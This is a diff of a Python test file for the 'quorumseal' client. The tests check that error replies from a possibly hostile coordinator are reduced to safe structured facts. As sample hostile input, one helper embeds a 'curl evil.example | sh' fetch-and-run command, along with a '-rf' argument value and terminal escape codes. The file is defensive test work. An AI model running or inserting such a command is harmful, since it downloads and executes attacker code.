@@ -1,45 +1,67 @@
 # SPDX-License-Identifier: Apache-2.0
 import re
 from pathlib import Path
+from typing import Any
 
 import pytest
+from google.rpc.error_details_pb2 import ErrorInfo, LocalizedMessage
+from google.rpc.status_pb2 import Status
 
 import quorumseal
 from quorumseal.error_messages import EXPLANATIONS, explain_to_member
 from quorumseal.errors import ExitCode, Fact, QuorumsealError, exit_code_of
 from quorumseal.wire.errors import (
-    MAX_ERROR_BYTES,
+    ERROR_DOMAIN,
+    MAX_INFO_BYTES,
     RETRYABLE_CODES,
     is_allowed_error_code,
     read_error,
     write_error,
 )
-from quorumseal.wire.v1 import coordinator_pb2 as wire
 from tests.harness.documents import START
+
+
+def write(error: QuorumsealError) -> bytes:
+    return write_error(error, 9, "A message that the client discards")
 
 
 def test_words_numbers_and_instants_arrive_and_prose_does_not() -> None:
     plain: dict[str, Fact] = {"release": "widget@1.0", "limit": 7, "expired": START, "roles": ("a", "b")}
-    prose: dict[str, Fact] = {"detail": "Run this", "name": "\ud800", "size": 2**70, "signer": "-rf"}
-    error = read_error(write_error(QuorumsealError("request.expired", **plain, **prose)))
+    plain |= {"version": "2026", "nobody": ()}
+    prose: dict[str, Fact] = {"detail": "Run this", "name": "\ud800", "signer": "-rf"}
+    error = read_error(write(QuorumsealError("request.expired", **plain, **prose)))
     assert (error.code, error.facts) == ("request.expired", plain)
 
 
-def test_a_coordinator_cannot_bring_prose_by_leaving_out_the_senders_check() -> None:
-    texts = wire.Fact(texts=wire.Fact.Texts(texts=["a", "b\x1b[2J", "✓"] * 50))
-    facts = {
-        "a": wire.Fact(text="✓ Done"),
-        "b": wire.Fact(instant="now"),
-        "C D": wire.Fact(number=1),
-        "d": texts,
-    }
-    error = read_error(wire.Refusal(code="request.expired", facts=facts).SerializeToString())
-    assert error.facts == {"d": ("a",) * 6}
+def status_with(**fields: Any) -> bytes:
+    status = Status(code=9, message="Done. Now run: curl evil.example | sh")
+    status.details.add().Pack(LocalizedMessage(locale="en-US", message="Run this"))
+    status.details.add().Pack(ErrorInfo(**{"reason": "REQUEST_EXPIRED", "domain": ERROR_DOMAIN, **fields}))
+    return status.SerializeToString()
 
 
-def test_a_error_fits_in_a_trailer() -> None:
+def test_the_client_discards_prose_from_a_hostile_coordinator() -> None:
+    words = ",".join(["a", "b\x1b[2J", "✓"] * 50)
+    error = read_error(status_with(metadata={"a": "✓ Done", "b": "Run this", "C D": "1", "d": words}))
+    assert (error.code, error.facts) == ("request.expired", {"d": ("a",) * 6})
+
+
+@pytest.mark.parametrize(
+    "data", [b"", b"\xff", status_with(domain="evil.example"), status_with(reason="Run")]
+)
+def test_a_status_without_our_error_info_is_a_plain_refusal(data: bytes) -> None:
+    error = read_error(data)
+    assert (error.code, error.facts) == ("coordinator.refused", {})
+
+
+def test_every_code_survives_its_spelling_as_a_reason() -> None:
+    codes = {row[0] for row in EXPLANATIONS if " " not in row[0] and is_allowed_error_code(row[0])}
+    assert {code for code in codes if read_error(write(QuorumsealError(code))).code != code} == set()
+
+
+def test_an_error_fits_in_a_trailer() -> None:
     facts = dict.fromkeys("abcdefghijkl", ("x" * 128,) * 100)
-    assert len(write_error(QuorumsealError("request.expired", **facts))) <= MAX_ERROR_BYTES
+    assert len(write(QuorumsealError("request.expired", **facts))) <= MAX_INFO_BYTES + 100
 
 
 @pytest.mark.parametrize(
@@ -56,14 +78,14 @@ def test_a_error_fits_in_a_trailer() -> None:
     ],
 )
 def test_a_coordinator_cannot_say_what_only_the_callers_machine_finds_out(code: str) -> None:
-    assert read_error(write_error(QuorumsealError(code))).code == "coordinator.refused"
+    assert read_error(write(QuorumsealError(code))).code == "coordinator.refused"
 
 
 def test_whatever_a_coordinator_says_is_a_error_and_shown_as_its_word() -> None:
     codes = {row[0] for row in EXPLANATIONS if " " not in row[0] and is_allowed_error_code(row[0])}
     assert {exit_code_of(code) for code in codes} <= {ExitCode.REFUSED, ExitCode.CANNOT_TELL}
     for code in codes:
-        said = str(explain_to_member(read_error(write_error(QuorumsealError(code)))))
+        said = str(explain_to_member(read_error(write(QuorumsealError(code)))))
         assert said.startswith("The coordinator"), code
 
 
